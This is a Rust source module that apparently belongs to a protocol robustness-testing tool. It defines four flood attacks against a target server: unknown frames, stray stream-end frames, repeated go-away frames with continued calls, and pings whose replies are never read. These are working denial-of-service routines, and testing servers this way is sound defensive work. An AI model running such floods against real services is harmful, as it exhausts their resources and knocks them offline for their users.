//! Attacks with floods of control frames, which cost the sender little.

use std::io;

use super::{Attack, Target, attack};
use crate::{
    frames::{self, CREDIT, FINISH, GO_AWAY, PING, RESET, STOP, UNKNOWN},
    raw_connection::{AttackProgress, ReadMode, flood},
};

const BATCH_FRAMES: u64 = 1000;

pub(super) fn attacks() -> Vec<Attack> {
    vec![
        attack!("unknown-frames", "frames", unknown_frames),
        attack!("stray-frames", "frames", stray_frames),
        attack!("go-away", "frames", go_away),
        attack!("unread-pongs", "pings", unread_pongs),
    ]
}

async fn unknown_frames(target: Target) -> io::Result<AttackProgress> {
    flood(&target, ReadMode::All, BATCH_FRAMES, |_, out| {
        (0..BATCH_FRAMES).for_each(|n| frames::put_frame(out, UNKNOWN, 0, n, b"a head", b"and a payload"));
    })
    .await
}

/// Appends every frame that ends or continues a stream.
fn put_stream_ends(out: &mut Vec<u8>, id: u64) {
    let status = [3, 1, 2, 17, 0, 0, 0, 0];
    frames::put_empty_frame(out, FINISH, id);
    frames::put_empty_frame(out, STOP, id);
    frames::put_frame(out, RESET, frames::END, id, &status, b"no");
    frames::put_frame(out, CREDIT, 0, id, &1000u32.to_le_bytes(), &[]);
}

/// Sends frames for calls that have ended, and for calls that never existed.
async fn stray_frames(target: Target) -> io::Result<AttackProgress> {
    flood(&target, ReadMode::All, BATCH_FRAMES, |batch, out| {
        let call = frames::call_id(batch + 1, 0);
        frames::put_call(out, "Target/echo", 0, call, b"\x02hi");
        frames::put_empty_frame(out, frames::CANCEL, call);
        (0..BATCH_FRAMES / 8).for_each(|_| put_stream_ends(out, call));
        (0..BATCH_FRAMES / 8).for_each(|n| put_stream_ends(out, frames::call_id(batch + 2, n)));
    })
    .await
}

/// Announces that the connection goes away, but keeps making calls.
async fn go_away(target: Target) -> io::Result<AttackProgress> {
    flood(&target, ReadMode::All, BATCH_FRAMES, |batch, out| {
        (0..BATCH_FRAMES).for_each(|n| frames::put_frame(out, GO_AWAY, 0, n, &[], b"bye"));
        frames::put_call(out, "Target/echo", 0, frames::call_id(batch + 1, 0), b"\x02hi");
    })
    .await
}

async fn unread_pongs(target: Target) -> io::Result<AttackProgress> {
    flood(&target, ReadMode::Nothing, BATCH_FRAMES, |batch, out| {
        (0..BATCH_FRAMES).for_each(|n| frames::put_empty_frame(out, PING, batch * BATCH_FRAMES + n));
    })
    .await
}
